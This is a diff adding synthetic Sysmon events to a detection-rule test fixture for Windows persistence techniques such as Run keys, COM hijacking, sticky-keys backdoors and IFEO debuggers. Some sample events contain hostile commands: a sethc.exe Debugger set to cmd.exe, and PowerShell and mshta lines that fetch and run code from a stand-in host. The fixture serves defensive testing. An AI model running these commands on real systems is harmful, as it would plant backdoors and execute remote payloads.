@@ -26,6 +26,14 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'reg add HKCU\Software\Microsoft\Windows\CurrentVersion\Run /v Discord /d "\"C:\Users\ann\AppData\Local\Discord\Update.exe\" --processStart Discord.exe" /f'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'cmd /c reg query HKCU\Software\Microsoft\Windows\CurrentVersion\Run 2>nul'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
+       ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'powershell Remove-ItemProperty
+         HKCU:\Software\Microsoft\Windows\CurrentVersion\Run -Name a'}
 - rule: Run key points to a script or user-writable directory
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
@@ -40,6 +48,14 @@
        Image: 'C:\Users\ann\a.exe',
        TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Software\Microsoft\Windows\CurrentVersion\Run\a',
        Details: 'C:\Users\ann\AppData\Local\Microsoft\Teams\Update.exe --processStart C:\Users\Public\a.exe'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       EventType: SetValue, Image: 'C:\Windows\System32\reg.exe',
+       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Software\Microsoft\Windows\CurrentVersion\Run\a',
+       Details: 'rundll32.exe C:\Users\ann\a.dll,Start'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       EventType: SetValue, Image: 'C:\Windows\System32\reg.exe',
+       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Software\Microsoft\Windows\CurrentVersion\Run\a',
+       Details: '"C:\Program Files\..\Users\ann\a.bat"'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
        Image: 'C:\Program Files\App\setup.exe',
@@ -49,6 +65,15 @@
        Image: 'C:\Users\ann\a.exe',
        TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Software\Microsoft\Windows\CurrentVersion\Run\a',
        Details: '"C:\Users\ann\AppData\Local\Microsoft\OneDrive\OneDrive.exe" /background'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       EventType: SetValue, Image: 'C:\Tools\setup.exe',
+       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Software\Microsoft\Windows\CurrentVersion\Run\a',
+       Details: 'C:\Windows\system32\rundll32.exe C:\Windows\System32\LogiLDA.dll,LogiFetch'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       EventType: SetValue, Image: 'C:\Tools\setup.exe',
+       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Software\Microsoft\Windows\CurrentVersion\RunOnce\{1a}',
+       Details: '"C:\ProgramData\Package Cache\{1a}\setup.exe" /burn.log.append
+         "C:\Windows\Temp\a.log" /burn.runonce'}
 - rule: Run key set by a shell or script
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
@@ -105,6 +130,10 @@
        Image: 'C:\Windows\System32\reg.exe',
        TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Winlogon\Shell',
        Details: explorer.exe}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       Image: 'C:\Windows\servicing\TrustedInstaller.exe',
+       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Winlogon\Shell',
+       Details: 'explorer.exe, C:\a.exe'}
 - rule: Image File Execution Options injection
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
@@ -134,6 +163,16 @@
        Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'reg query "HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Image File
          Execution Options"'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'reg add "HKCU\Control Panel\Desktop" /v ScreenSaveActive /d 0 /f'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'reg add "HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Image File Execution
+         Options\a.exe" /v MitigationOptions /d 1'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'reg add HKCU\Software\Classes\CLSID\{1}\InprocServer32 /f /ve'}
 - rule: Accessibility binary replaced (sticky keys backdoor)
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
@@ -151,6 +190,9 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
        Image: 'C:\$WINDOWS.~BT\Sources\SetupHost.exe',
        TargetFilename: 'C:\$WINDOWS.~BT\NewOS\Windows\System32\sethc.exe'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
+       Image: 'C:\Windows\System32\wimserv.exe',
+       TargetFilename: 'D:\Images\mount\Windows\System32\sethc.exe'}
 - rule: Accessibility binary abuse from the command line
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
@@ -158,10 +200,27 @@
        CommandLine: 'cmd /c copy /y C:\Windows\System32\cmd.exe C:\Windows\System32\sethc.exe'}
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\utilman.exe'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'reg add "HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Image File Execution
+         Options\sethc.exe" /v Debugger /d cmd.exe'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\sethc.exe', ParentImage: 'C:\Windows\System32\winlogon.exe',
        CommandLine: sethc.exe 101}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'cmd /c copy kiosk.exe C:\Apps'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'cmd /c reg query HKLM\SOFTWARE\Microsoft\Windows\CurrentVersion & start
+         osk.exe'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\explorer.exe', ParentImage: 'C:\Windows\System32\Narrator.exe',
+       CommandLine: 'explorer.exe ms-settings:easeofaccess'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\icacls.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'icacls C:\Windows\System32\sethc.exe'}
 - rule: COM hijacking
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
@@ -193,6 +252,21 @@
        Image: 'C:\Users\ann\AppData\Local\Microsoft\OneDrive\OneDrive.exe',
        TargetObject: 'HKU\S-1-5-21-1-2-3-500_Classes\CLSID\{1}\InprocServer32\(Default)',
        Details: 'C:\Users\ann\AppData\Local\Microsoft\OneDrive\24.1\\FileSyncShell64.dll'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       EventType: SetValue, Image: 'C:\Tools\setup.exe',
+       TargetObject: 'HKCR\CLSID\{1}\TreatAs\(Default)', Details: '{2}'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       EventType: SetValue, Image: 'C:\Users\ann\Downloads\a.exe',
+       TargetObject: 'HKU\S-1-5-21-1-2-3-1001_Classes\CLSID\{1}\LocalServer32\(Default)',
+       Details: '"C:\Users\ann\Downloads\a.exe" -ToastActivated'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       EventType: SetValue, Image: 'C:\Tools\setup.exe',
+       TargetObject: 'HKU\S-1-5-21-1-2-3-1001_Classes\CLSID\{1}\InprocServer32\(Default)',
+       Details: 'C:\Users\ann\AppData\Local\App\\a.dll'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       Image: 'C:\Windows\servicing\TrustedInstaller.exe',
+       TargetObject: 'HKU\S-1-5-21-1-2-3-500_Classes\CLSID\{97D47D56-3777-49FB-8E8F-90D7E30E1A1E}\TreatAs\(Default)',
+       Details: '{00000001-0000-0000-0000-0000FEEDACDC}'}
 - rule: AppInit DLL registered
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
@@ -216,6 +290,10 @@
        Image: 'C:\Windows\system32\reg.exe',
        TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Windows\LoadAppInit_DLLs',
        Details: 'DWORD (0x00000000)'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       Image: 'C:\Windows\servicing\TrustedInstaller.exe',
+       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Windows\AppInit_DLLs',
+       Details: 'C:\a.dll'}
 - rule: AppCert, netsh helper or similar DLL registered
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
@@ -235,6 +313,9 @@
        Image: 'C:\$WINDOWS.~BT\Sources\SetupHost.exe',
        TargetObject: 'HKLM\SOFTWARE\Microsoft\Netsh\a', Details: 'C:\a.dll',
        User: 'NT AUTHORITY\SYSTEM'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       Image: 'C:\Windows\servicing\TrustedInstaller.exe',
+       TargetObject: 'HKLM\SOFTWARE\Microsoft\Netsh\a', Details: 'C:\a.dll'}
 - rule: Print monitor or print processor registered
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
@@ -262,6 +343,10 @@
        Image: 'C:\Windows\system32\spoolsv.exe',
        TargetObject: 'HKLM\System\CurrentControlSet\Control\Print\Monitors\PDF\Driver',
        Details: pdfmon.dll}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       Image: 'C:\Windows\servicing\TrustedInstaller.exe',
+       TargetObject: 'HKLM\System\CurrentControlSet\Control\Print\Monitors\a\Driver',
+       Details: 'C:\a\PortMonitor.dll'}
 - rule: LSA package or network provider registered
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
@@ -297,6 +382,10 @@
        Image: 'C:\$WINDOWS.~BT\Sources\SetupHost.exe',
        TargetObject: 'HKLM\System\CurrentControlSet\Control\Lsa\Security Packages',
        Details: 'Binary Data', User: 'NT AUTHORITY\SYSTEM'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       Image: 'C:\Windows\servicing\TrustedInstaller.exe',
+       TargetObject: 'HKLM\System\CurrentControlSet\Control\Lsa\Security Packages',
+       Details: 'Binary Data'}
 - rule: Password filter or network provider registered from the command line
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
@@ -317,6 +406,9 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
        Image: 'C:\Windows\system32\reg.exe',
        TargetObject: 'HKU\S-1-5-21-1-2-3-500\Environment\Path', Details: 'C:\bin'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 12, Computer: ws1.example,
+       EventType: DeleteValue, Image: 'C:\Windows\System32\reg.exe',
+       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Environment\UserInitMprLogonScript'}
 - rule: Logon script registered from the command line
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
@@ -345,6 +437,10 @@
        Image: 'C:\Windows\system32\rundll32.exe',
        TargetObject: 'HKU\S-1-5-21-1-2-3-500\Control Panel\Desktop\SCRNSAVE.EXE',
        Details: 'C:\Windows\system32\Bubbles.scr'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       EventType: SetValue, Image: 'C:\Windows\System32\reg.exe',
+       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Control Panel\Desktop\SCRNSAVE.EXE',
+       Details: 'C:\Windows\System32\scrnsave.scr'}
 - rule: Application shim installed with sdbinst
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
@@ -459,6 +555,11 @@
        TargetObject: 'HKU\S-1-5-21-1-2-3-500\Software\Microsoft\Office\16.0\Word\Security\Trusted
          Documents\TrustRecords\a',
        Details: Binary Data}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       EventType: SetValue, Image: 'C:\Program Files\Microsoft Office\root\Office16\EXCEL.EXE',
+       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Software\Microsoft\Office\16.0\Excel\Options\OPEN',
+       Details: '/R "C:\Program Files\Microsoft
+         Office\root\Office16\Library\Analysis\ANALYS32.XLL"'}
 - rule: Office template or add-in dropped in a startup location
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
@@ -515,6 +616,16 @@
        Image: 'C:\$WINDOWS.~BT\Sources\SetupHost.exe',
        TargetObject: 'HKLM\SOFTWARE\Microsoft\Cryptography\OID\EncodingType 0\CryptSIPDllPutSignedDataMsg\{E59B6E68-3312-4738-961F-DB9405B2DDCB}\Dll',
        Details: 'C:\a.dll', User: 'NT AUTHORITY\SYSTEM'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       EventType: SetValue,
+       Image: 'C:\Program Files\Common Files\microsoft shared\ClickToRun\OfficeClickToRun.exe',
+       TargetObject: 'HKLM\SOFTWARE\Microsoft\Cryptography\OID\EncodingType
+         0\CryptSIPDllGetCaps\{1}\FuncName', Details: MsoVBADigSigGetCaps}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       Image: 'C:\Windows\servicing\TrustedInstaller.exe',
+       TargetObject: 'HKLM\SOFTWARE\Microsoft\Cryptography\OID\EncodingType
+         0\CryptSIPDllPutSignedDataMsg\{E59B6E68-3312-4738-961F-DB9405B2DDCB}\Dll',
+       Details: 'C:\a.dll'}
 - rule: Root certificate installed from the command line
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
@@ -556,10 +667,19 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\inetsrv\appcmd.exe', ParentImage: 'C:\Users\Public\iissetup.exe',
        CommandLine: 'appcmd.exe install module /name:a /image:C:\a.dll'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Tools\gacutil.exe', ParentImage: 'C:\Windows\System32\inetsrv\w3wp.exe',
+       CommandLine: 'gacutil /i a.dll'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\inetsrv\appcmd.exe',
        ParentImage: 'C:\Windows\System32\cmd.exe', CommandLine: appcmd list site}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Tools\gacutil.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'gacutil /i Library.dll'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\inetsrv\appcmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'appcmd list config /section:httpLogging'}
 - rule: SQL Server single-user mode or xp_cmdshell from the command line
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
@@ -573,6 +693,9 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\net.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: net start MSSQLSERVER}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\sqlcmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'sqlcmd -Q "EXEC sp_configure ''max server memory'', 4096"'}
 - rule: .NET profiler registered (COR_PROFILER)
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
@@ -598,6 +721,10 @@
        TargetObject: 'HKLM\System\CurrentControlSet\Control\Session
          Manager\Environment\COR_PROFILER_PATH',
        Details: 'C:\Program Files\Monitor\a.dll'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       EventType: SetValue, Image: 'C:\Program Files\Monitor\agent.exe',
+       TargetObject: 'HKLM\System\CurrentControlSet\Control\Session
+         Manager\Environment\COR_ENABLE_PROFILING', Details: '1'}
 - rule: WMI script event consumer executed
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
@@ -626,12 +753,24 @@
        TargetObject:
          'HKU\S-1-5-21-1-2-3-500\Software\Microsoft\Windows\CurrentVersion\Explorer\RunMRU\a',
        Details: 'mshta https://a.example/a.hta # I am not a robot\1'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       EventType: SetValue, Image: 'C:\Windows\explorer.exe',
+       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Software\Microsoft\Windows\CurrentVersion\Explorer\RunMRU\a',
+       Details: 'powershell -w h -c "irm a.example/a | iex"\1'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
        Image: 'C:\Windows\explorer.exe',
        TargetObject:
          'HKU\S-1-5-21-1-2-3-500\Software\Microsoft\Windows\CurrentVersion\Explorer\RunMRU\a',
        Details: 'powershell\1'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       EventType: SetValue, Image: 'C:\Windows\explorer.exe',
+       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Software\Microsoft\Windows\CurrentVersion\Explorer\RunMRU\a',
+       Details: 'rundll32 sysdm.cpl,EditEnvironmentVariables\1'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       EventType: SetValue, Image: 'C:\Windows\explorer.exe',
+       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Software\Microsoft\Windows\CurrentVersion\Explorer\TypedPaths\url1',
+       Details: 'C:\Users\ann\Documents\WindowsPowerShell'}
 - rule: Root certificate added to the registry by a suspicious process
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
